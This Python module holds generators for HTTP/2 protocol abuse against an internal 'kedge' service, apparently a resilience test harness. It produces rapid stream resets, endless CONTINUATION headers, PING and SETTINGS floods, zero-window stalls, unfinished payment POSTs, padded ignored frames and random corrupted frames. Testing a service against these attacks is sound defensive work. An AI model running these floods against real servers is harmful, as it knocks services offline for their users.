"""Ways to abuse HTTP/2, frame by frame. Each yields what one connection sends. None reads."""

import random
import struct

DATA, HEADERS, RESET, SETTINGS, PING, CONTINUATION, IGNORED = 0, 1, 3, 4, 6, 9, 0xEE
END_STREAM, END_HEADERS = 1, 4
PREFACE = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"


def frame(kind, flags, stream, body=b""):
    return len(body).to_bytes(3, "big") + struct.pack(">BBI", kind, flags, stream) + body


def literal(text):
    """A string of HPACK, of under 255 bytes."""
    length = [len(text)] if len(text) < 127 else [127, len(text) - 127]
    return bytes(length) + text.encode()


def request(stream, method, path, token, kind="application/json"):
    fields = {":method": method, ":scheme": "https", ":path": path, ":authority": "kedge.internal"}
    fields |= {"content-type": kind} | ({"authorization": f"Bearer {token}"} if token else {})
    block = b"".join(b"\0" + literal(name) + literal(it) for name, it in fields.items())
    return frame(HEADERS, END_HEADERS | END_STREAM * (method == "GET"), stream, block)


def opening(window=65535):
    return PREFACE + frame(SETTINGS, 0, 0, struct.pack(">HI", 4, window)) + frame(SETTINGS, 1, 0)


def streams(count):
    return range(1, 2 * count, 2)


def resets(token):
    yield opening()
    for it in streams(500):
        yield request(it, "GET", "/v1/accounts/1/statement", token) + frame(RESET, 0, it, bytes(4))


def endless_headers(_):
    yield opening() + frame(HEADERS, 0, 1)
    for _ in range(2000):
        yield frame(CONTINUATION, 0, 1, b"\0" + literal("x") + literal("y" * 200))


def pings_and_settings(_):
    yield opening()
    for _ in range(20):
        yield (frame(PING, 0, 0, bytes(8)) + frame(SETTINGS, 0, 0)) * 1000


def unread_feeds(token):
    yield opening(window=0)
    for it in streams(200):
        yield request(it, "GET", "/v1/shards/0/feed/events", token)


def unfinished_bodies(token):
    yield opening()
    for it in streams(300):
        yield request(it, "POST", "/v1/payments", random.choice([token, ""]))
        yield frame(DATA, 0, it, b"{") + frame(DATA, 0, it) * 10


def all_places(token):
    """Two such connections have more unfinished payments than a node has room for."""
    yield opening()
    for it in streams(1000):
        yield request(it, "POST", "/v1/payments", token) + frame(DATA, 0, it, b"{")


def message(body):
    return struct.pack(">BI", 0, len(body)) + body


def small_frames_in_large_buffers(token):
    """An exchange is held back by its refusals, and then each frame comes with 16 KiB to ignore."""
    yield opening(window=0) + request(1, "POST", "/kedge.v1.Node/Exchange", token, "application/grpc")
    yield frame(DATA, 0, 1, message(b"\x0a\0" * 4096)) * 20  # Empty submissions.
    filler = frame(DATA, 0, 1, message(b"\x7a\x80\x02" + bytes(256)))
    for _ in range(30):
        yield (filler + frame(IGNORED, 0, 0, bytes(16384))) * 100


def noise(token):
    good = bytearray(b"".join(request(it, "GET", "/v1/ledger", token) for it in streams(20)))
    for _ in range(3):
        good[random.randrange(len(good))] = random.randrange(256)
    yield opening() + good
    for _ in range(20):
        body = random.randbytes(random.choice([0, 4, 5, 6, 8, 99]))
        yield frame(random.randrange(10), random.randrange(64), random.randrange(50), body)


#: Each abuse, and for how many seconds its connection is then held.
ABUSES = {resets: 0.5, endless_headers: 0.3, pings_and_settings: 1, unread_feeds: 6, noise: 0.05,
          unfinished_bodies: 3, small_frames_in_large_buffers: 6}  # fmt: skip
#: One for each connection that is open at a time.
ABUSERS = [*ABUSES, *[small_frames_in_large_buffers] * 15]
